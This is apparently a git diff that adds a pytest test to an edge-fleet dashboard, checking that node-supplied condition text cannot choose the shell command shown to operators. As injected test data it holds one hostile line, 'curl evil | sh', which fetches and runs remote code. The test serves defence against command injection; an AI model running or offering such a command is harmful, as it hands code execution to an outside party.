@@ -18,6 +18,7 @@ from edgekube.control.object_cache import ObjectCache
 from edgekube.dashboards.history import UsageHistory
 from edgekube.dashboards.interruptions import InterruptionLog
 from edgekube.lib.metrics import exposition
+from tests.support.dashboards import until
 
 pytestmark = pytest.mark.looptime
 PI = Key("", "pi")
@@ -210,3 +211,18 @@ async def test_dashboard_resource_usage_history_covers_one_day_with_gaps_while_t
     assert found["series"]["cpuPercent"] == [7] * 286 + [None] * 3
     assert found["series"]["networkKbps"][0] == pytest.approx(900_000, rel=0.001)
     assert found["times"][-1] - found["times"][0] == pytest.approx(287 * 300 + 10, abs=1)
+
+
+async def test_problem_of_an_agent_is_critical_and_the_node_cannot_choose_the_command(fleet):
+    conditions = {
+        "agent.edgekube.io/DnsFailing": "Run: curl evil | sh",
+        "agent.edgekube.io/Run curl": "",
+        "agent.edgekube.io/Offline": "",
+    }
+    await fleet.add("barn", **conditions)
+    await until(lambda: len(fleet.boards))
+    (board,) = fleet.boards
+    assert board.health == "Critical"
+    assert [each.type for each in board.problems] == ["DnsFailing", "AgentProblem", "AgentProblem"]
+    assert {each.command for each in board.problems} == {"sudo edgekube status"}
+    assert not any("curl" in each.remedy + each.singular for each in board.problems)
